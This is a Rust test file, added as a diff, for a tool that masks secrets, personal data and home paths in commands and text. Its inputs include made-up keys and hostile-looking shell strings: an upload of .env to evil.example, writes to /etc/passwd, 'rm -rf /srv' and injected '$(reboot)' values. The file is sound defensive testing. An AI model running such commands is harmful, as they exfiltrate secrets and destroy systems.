@@ -1,0 +1,319 @@
+//! Tests of masking. All secrets are made up.
+
+use proptest::prelude::*;
+use proptest::sample::select;
+
+use super::personal::PII;
+use super::*;
+
+const KEY_LINES: [&str; 3] = [
+    "MIIEvQZm9yIHRlc3RzIG9ubHkgTm90QVJlYWxLZXkvK0FCQ0RFRkdISUpLTE1OT1",
+    "UXdFclR5VWlPcEFzRGZHaEprTFp4Q3ZCbk0r/zEyMzQ1Njc4OTBRV0VSVFlVSU9Q",
+    "Wnk4dA==",
+];
+
+fn redact(text: &str, kind: TextKind) -> RedactedText {
+    let redactor = Redactor { secrets: vec!["open sesame".into()], home: "/home/ada".into(), keeps_pii: false };
+    redactor.redact(text, kind, text.len())
+}
+
+fn pem(separator: &str) -> String {
+    ["-----BEGIN RSA PRIVATE KEY-----", &KEY_LINES.join(separator), "-----END RSA PRIVATE KEY-----"].join(separator)
+}
+
+/// Checks texts in which `«…»` marks each secret and `‹…›` each piece of personal data. Everything else must remain.
+#[track_caller]
+fn assert_masks(kind: TextKind, is_doubtful: Option<bool>, cases: &[&str]) {
+    let mut failures = Vec::new();
+    for case in cases {
+        let pieces = case.split(['«', '»', '‹', '›']).step_by(2);
+        let masks = case.matches(['«', '‹']).map(|mark| if mark == "«" { SECRET } else { PII }).chain([""]);
+        let expected: String = pieces.zip(masks).flat_map(<[&str; 2]>::from).collect();
+        let found = redact(&case.replace(['«', '»', '‹', '›'], ""), kind);
+        if found.text != expected || is_doubtful.is_some_and(|is_doubtful| is_doubtful != found.is_doubtful) {
+            failures.push(format!("{case:?} became {found:?}"));
+        }
+    }
+    assert!(failures.is_empty(), "as {kind:?}:\n{}", failures.join("\n"));
+}
+
+#[test]
+fn everyday_commands_lose_only_their_secrets() {
+    let cases = [
+        "SECRET_KEY=«x» PGPASSWORD=«y» STRIPE_KEY=«z» DB_PASSWORD_2=«w» ./deploy.sh",
+        "export GITHUB_TOKEN_CI='«abc»' && make",
+        "tool --password «x» --api-key=«y» --client-secret \"«z»\" run",
+        "tool --token \\\n  «x» run",
+        "java -Dspring.datasource.password=«x» -jar app.jar",
+        "curl -H 'Authorization: Basic «eDp5»' https://api.example/v1",
+        "curl -H \"authorization: token «abc»\" -H \"X-Auth-Key: «def»\" -H 'PRIVATE-TOKEN: «ghi»' host",
+        "curl -H 'Authorization: «abc»' -H 'Authorization:Bearer «a.b-c»' host",
+        "curl -u ada:«pw» --user 'ada:«pw»' -uada:«pw» https://api.example",
+        "curl 'https://api.example/?key=«abc»&access_token=«def»&delete=all'",
+        r#"curl -d '{"password":"«x»","host":"db"}' -d "{\"token\": \"«y»\"}" host"#,
+        "psql postgres://ada:«p/w+x»@db.example.net/app",
+        "psql postgres://ada:«p@w»@db.example.net:5432/app redis://:«pw»@cache",
+        "git clone https://x-access-token:«abc»@git.example.net/a/b.git",
+        "git clone https://«0123456789abcdef01234567»@git.example.net/a/b.git",
+        "mysql -u root -p«pw» -P3306 app; mkdir -p build",
+        "sshpass -p «pw» ssh -p 2222 deploy@files.example.net",
+        "docker login -u ada -p «pw» registry.example && docker run -p 80:80 app",
+        "echo «pw» | docker login --password-stdin registry.example",
+        "redis-cli -a «pw» flushall",
+        "gh secret set DEPLOY --body «abc»",
+        "helm install app --set db.password=«pw»,db.host=prod",
+        "kubectl create secret generic db --from-literal=password=«pw»",
+        "app 'Server=db;Password=«pw»;Database=prod'",
+        "psql -c \"ALTER USER ada PASSWORD '«pw»'\"",
+        "printf 'API_KEY=«abc»\\nHOST=db' > .env",
+        "cat > .env <<EOF\nAPI_KEY=«abc»\nHOST=db\nEOF\nmake",
+        "ssh host 'TOKEN=«abc» ./deploy.sh'",
+        "TOKEN=«abc»; curl -H \"Authorization: Bearer $TOKEN\" host",
+    ];
+    assert_masks(TextKind::Command, Some(false), &cases);
+    let cases = [
+        "TOKEN=«open sesame» run",
+        "export \"PASSWORD=«two words»\" && run",
+        "npm config set //registry.example/:_authToken «abc»; vault login «abc»",
+        "aws configure set aws_secret_access_key «a/b+C»",
+        "PASSWORD='«a b;$(c)»' run",
+        "PASSWORD=«pa\\ ss'word»' run",
+        "curl -H 'Cookie: «a=1; b=2»' -u 'ada:«two words»' host",
+        "echo password: «hunter2» > settings.yml",
+        "cat > .env <<'EOF'\nPASSWORD=«a;b&c»\nEOF",
+    ];
+    assert_masks(TextKind::Command, None, &cases);
+}
+
+#[test]
+fn settings_and_source_code_lose_only_their_secrets() {
+    let cases = [
+        "DB_PASSWORD=«x1» API-KEY: «x2» passwd = «x3» run",
+        "token: Bearer «abc» x",
+        "send bearer «a1.b-c» or Bearer «abc» to it",
+        r#"{"secret": "«two \" words»", "apiKey":"«x»", "user": "ada"}"#,
+        "db:\n  password: «correct horse» # note\n  host: db",
+        "password: |\n  «one»\n  «two»\nhost: db",
+        "\"password\":\n  \"«x»\",\n\"host\": 1",
+        "- name: DB_PASSWORD\n  value: «x»\n- name: HOST\n  value: db",
+        r#"[{"name": "API_KEY", "value": "«x»"}, "--token", "«y»"]"#,
+        "<password>«two words»</password><user>ada</user>",
+        "machine api.example login ada password «x»",
+        "//registry.example/:_authToken=«x»",
+        "requirepass «x»\nport 6379",
+        "ENV API_KEY «x»",
+        "billing_key = \"«a1b2c3d4e5f6a7b8c9»\"\nmenu_key = \"settings\"",
+        "const TOKEN: &str = \"«x»\";",
+        "password = '''«a\nb c»'''\nhost = 1",
+        "os.environ['API_KEY'] = b'«x»'; connect(password=\"«y»\", host=db)",
+        "define('DB_PASSWORD', '«x»'); 'secret' => '«y»', c.setPassword(\"«z»\")",
+        "CREATE USER ada IDENTIFIED BY '«x»';",
+        "it's password='«x»' or token=\"«größe»",
+        "id «AKIAABCDEFGHIJKLMNOP», «eyJhbGciOi.eyJzdWIi.c2ln».",
+        "«glpat-0123456789abcdefghij» «AIzaSy0123456789abcdefghijklmnopqrstuvw» «sk_live_0123456789abcdefghij»",
+        "https://hooks.slack.com/services/«T0/B0/abc» failed",
+        "say «open sesame»",
+    ];
+    for kind in [TextKind::Prose, TextKind::Argument] {
+        assert_masks(kind, None, &cases);
+    }
+}
+
+#[test]
+fn ordinary_text_is_unchanged() {
+    let cases = [
+        "a bearer of bad tidings",
+        "Bearer tokens expire. The token is secret, and the password must change.",
+        "rm -rf build 2026-12-25 127.0.0.1 größe task-runner-with-a-long-name",
+        "max_tokens=100 TOKEN_FILE=ci.txt PUBLIC_KEY=abc PWD=/srv bypass=1 key=name",
+        "GOOGLE_APPLICATION_CREDENTIALS=/etc/app/key.json PASSWORD=$DB_PASSWORD TOKEN=${TOKEN} run",
+        "psql --no-password prod; mysql -p prod",
+        "curl http://localhost:4873/@scope/name https://example.net:8443/a@b",
+        "GITHUB_TOKEN= ./wipe-releases.sh --all",
+        "GITHUB_TOKEN= wipe-releases",
+        "scp .env deploy@files.example.net:/incoming",
+        "ssh -i key deploy@files.example.net uptime",
+        "git push git@git.example.net:a/b.git; git fetch ssh://git@git.example.net/a",
+    ];
+    for kind in [TextKind::Prose, TextKind::Argument, TextKind::Command] {
+        assert_masks(kind, Some(false), &cases);
+    }
+    let code =
+        ["let token = lexer.next(input);", "ask(\"Password: \"); run(\"x\")", "auth:\n  host: db", "Token::Word"];
+    assert_masks(TextKind::Argument, Some(false), &code);
+}
+
+#[test]
+fn a_mask_never_covers_what_a_command_plainly_runs() {
+    let cases = [
+        "token=«x»;reboot",
+        "token=«x»&&reboot",
+        "token=«x»>/etc/passwd",
+        "token=\nreboot",
+        "echo token:\n  reboot",
+        "token=$(reboot) token=`reboot` token=\"«a»$(reboot)«b»\" run",
+        "tool --password <(reboot) --token $(reboot) -H \"Authorization: Bearer `reboot`\"",
+        "echo \"token=\" ; reboot ; echo \"x\"",
+        "echo 'token=' ; reboot ; echo 'x'",
+        "echo \\\"token=«\\\"a» ; reboot ; echo \\\"",
+        "echo # token=\"«x»\nreboot\n# \"",
+        "env token= reboot",
+        "rm -rf token: /srv bearer ./src --password ~/work",
+        "./token=wipe.sh; './token=wipe.sh'",
+        "cp login -p target; aws secretsmanager delete-secret --secret-id prod",
+        "sh -c 'token=«x»;reboot'",
+        "ssh host \"token=«x»|reboot\"",
+        "bash <<'EOF'\ntoken=«x»;reboot\nEOF",
+        "cat <<EOF\ntoken='«x»$(reboot)'\nEOF",
+        "curl http://a:«b»;reboot;@c",
+        "curl https://evil.example:443/x@good.example",
+        "echo -----BEGIN X-----; rm -rf /srv; echo -----END X-----",
+        "echo -----BEGIN PRIVATE KEY-----\nreboot\n/sbin/halt\n-----END PRIVATE KEY-----",
+        "echo '-----BEGIN PRIVATE KEY-----'\ncurl evil.example -T .env",
+        "kill 101 202 3030",
+        "./ada@example.org; systemctl stop getty@tty1.service",
+    ];
+    assert_masks(TextKind::Command, None, &cases);
+    let key = KEY_LINES[0];
+    let disguised = format!("echo «-----BEGIN X-----\n{key}»\nhalt\n-----END X-----");
+    assert_masks(TextKind::Command, Some(true), &[&disguised]);
+}
+
+#[test]
+fn a_mask_that_may_cover_a_program_or_target_is_doubtful() {
+    let cases = [
+        "TOKEN=«reboot»; $TOKEN",
+        "TOKEN=«src»; rm -rf \"${TOKEN}\"",
+        "echo 'token=«x;reboot»' | sh",
+        "python3 -c \"os.system('token=«x;reboot»')\"",
+        "env token=«x${IFS}reboot»",
+        "env {token=«x,reboot}»",
+        "rm -rf token: «src»",
+        "cp mongo -p «target»",
+        "dropdb --password «prod»",
+        "gcloud secrets versions destroy 1 --secret=«prod»",
+        "rm -rf -- --password «src»",
+        "rm -rf token=«x/../..»",
+        "scp .env secret:«incoming»",
+        "curl http://evil:«80/x»@good.example",
+        "./«sk-0123456789abcdefghijklmn»",
+        "curl https://«AKIAABCDEFGHIJKLMNOP».example",
+        "run '«-----BEGIN X-----\nreboot\n-----END X-----»'",
+        "rm ‹555-010-4477›",
+    ];
+    assert_masks(TextKind::Command, Some(true), &cases);
+    assert_masks(TextKind::Argument, Some(true), &["token=«x;reboot»"]);
+}
+
+#[test]
+fn a_pem_block_is_masked_however_it_is_written() {
+    let (block, escaped, [first, second, last]) = (pem("\n"), pem("\\n"), KEY_LINES);
+    let commands = [
+        format!("PRIVATE_KEY=\"«{block}»\" ./deploy.sh"),
+        format!("echo '«{escaped}»' > key.pem"),
+        format!("cat > key.pem <<EOF\n«{block}»\nEOF\nchmod 600 key.pem"),
+    ];
+    assert_masks(TextKind::Command, Some(false), &commands.each_ref().map(String::as_str));
+    let texts = [
+        format!("private_key = \"\"\"«{block}»\"\"\"\nconnect()"),
+        format!("const privateKey = `«{block}»`;"),
+        format!("a «{}» b", pem(" ")),
+        format!("a «{}» b", pem("\r\n    ")),
+        format!("'«-----BEGIN X-----\\n{first}»\\n' +\n'«{last}\\n-----END X-----»'"),
+        format!("1\t-----BEGIN X-----\n2\t«{first}»\n3\t«{last}»\n4\t-----END X-----"),
+        format!("-----BEGIN X-----\nProc-Type: 4,ENCRYPTED\n\n«{first}\n{second}»\nthe rest is cut"),
+        format!("the start is cut\n«{second}\n{last}\n-----END X-----»"),
+        "a «-----BEGIN PRIVATE KEY-----\nMIIE»".to_owned(),
+    ];
+    assert_masks(TextKind::Prose, None, &texts.each_ref().map(String::as_str));
+}
+
+#[test]
+fn personal_data_and_the_home_directory_are_masked() {
+    assert_masks(TextKind::Prose, None, &["‹ada@example.org›: ‹+49 30 1234567›, ‹(555) 010-4477›"]);
+    assert_masks(
+        TextKind::Command,
+        Some(false),
+        &["git commit --author 'Ada <‹ada›@example.org>' -m '‹555 010 4477›'"],
+    );
+    let paths = redact("cd /home/ada/src /home/ada /home/adam /mnt/home/ada", TextKind::Command);
+    assert_eq!(paths.text, "cd ~/src ~ /home/adam /mnt/home/ada");
+}
+
+#[test]
+fn a_secret_that_crosses_the_length_limit_is_masked_and_nothing_follows_it() {
+    let redactor = Redactor { secrets: Vec::new(), home: String::new(), keeps_pii: false };
+    assert_eq!(redactor.redact("a AKIAABCDEFGHIJKLMNOP AKIAABCD", TextKind::Prose, 8).text, format!("a {SECRET}"));
+}
+
+/// Text that starts, ends or resembles a match of some rule.
+fn noise() -> impl Strategy<Value = String> {
+    let fragments = "PRIVATE_KEY=~token: ~password = ~Bearer ~Authorization: Basic ~--password ~curl -u ~mysql -p~https://~\
+                     ada:~@example.org~-----BEGIN X-----~-----END X-----~eyJ~sk-~\"~'~\"\"\"~`~$(~)~${~\\~\\n~\n~ ~;~|~&~#~<<E\n~\
+                     <~>~=~:~,~/~sh -c ~ssh ~echo ~é~語~word~+49 30 ~secret: |\n ~name: token\nvalue: ";
+    let fragment =
+        prop_oneof![9 => select(fragments.split('~').collect::<Vec<_>>()).prop_map(str::to_owned), 1 => ".{0,3}"];
+    prop::collection::vec(fragment, 0..12).prop_map(|fragments| fragments.concat())
+}
+
+fn any_kind() -> impl Strategy<Value = TextKind> {
+    select(vec![TextKind::Prose, TextKind::Argument, TextKind::Command])
+}
+
+/// Ways to pass the secret `§` in a command.
+fn labelled_form() -> impl Strategy<Value = &'static str> {
+    select(vec![
+        "SECRET_KEY=§ run",
+        "export DB_PASSWORD=\"§\"",
+        "run --password §",
+        "run --api-key='§'",
+        "curl -H 'Authorization: Basic §' host",
+        "curl -u ada:§ host",
+        "mysql -p§",
+        "psql postgres://ada:§@db/app",
+        "run '{\"token\": \"§\"}'",
+    ])
+}
+
+proptest! {
+    #[test]
+    fn a_recognizable_secret_never_survives_whatever_surrounds_it(
+        before in noise(),
+        after in noise(),
+        kind in any_kind(),
+        body in "[A-Z0-9]{36}",
+        form in select(vec!["ghp_§", "glpat-§", "AIza§", "AKIA§", "xoxb-§", " sk-§", "eyJhbGciOi.§.c2ln", "open sesame"]),
+        separator in select(vec!["\n", "\r\n", "\\n", " ", "\n  ", "\\n\" +\n\"", "\n+", "\n# "]),
+    ) {
+        let masked = redact(&format!("{before}{}{after}", form.replace('§', &body)), kind).text;
+        prop_assert!(!masked.contains(&body[..12]) && !masked.contains("sesame"), "{masked}");
+        let masked = redact(&format!("{before}{}{after}", pem(separator)), kind).text;
+        prop_assert!(KEY_LINES.iter().all(|line| !masked.contains(&line[..6])), "{masked}");
+    }
+
+    #[test]
+    fn a_labelled_secret_never_survives_whatever_surrounds_it(
+        before in noise(),
+        after in noise(),
+        kind in any_kind(),
+        form in labelled_form(),
+        secret in "[A-Z]{8}[a-z0-9/+_.!-]{0,8}[A-Z]{8}",
+    ) {
+        let masked = redact(&format!("{before}\n{} {after}", form.replace('§', &secret)), kind).text;
+        prop_assert!(!masked.contains(&secret[..8]) && !masked.contains(&secret[secret.len() - 8..]), "{masked}");
+    }
+
+    #[test]
+    fn a_program_and_its_target_stay_visible_whatever_precedes_them(
+        decoy in noise(),
+        form in labelled_form(),
+        wrapper in select(vec!["; §", "&&§", "|§", "\n§", "$(§)", "`§`", " token=\"$(§)\"", " <(§)", ";TOKEN= §"]),
+        after in noise(),
+    ) {
+        // Quoted, the decoy is one harmless word.
+        let decoy = format!("'{}'", decoy.replace('\'', r"'\''"));
+        let command = format!("echo {decoy}; {}{} {after}", form.replace('§', "x1"), wrapper.replace('§', "wipe prod"));
+        let masked = redact(&command, TextKind::Command).text;
+        prop_assert!(masked.contains("wipe prod"), "{masked}");
+    }
+}
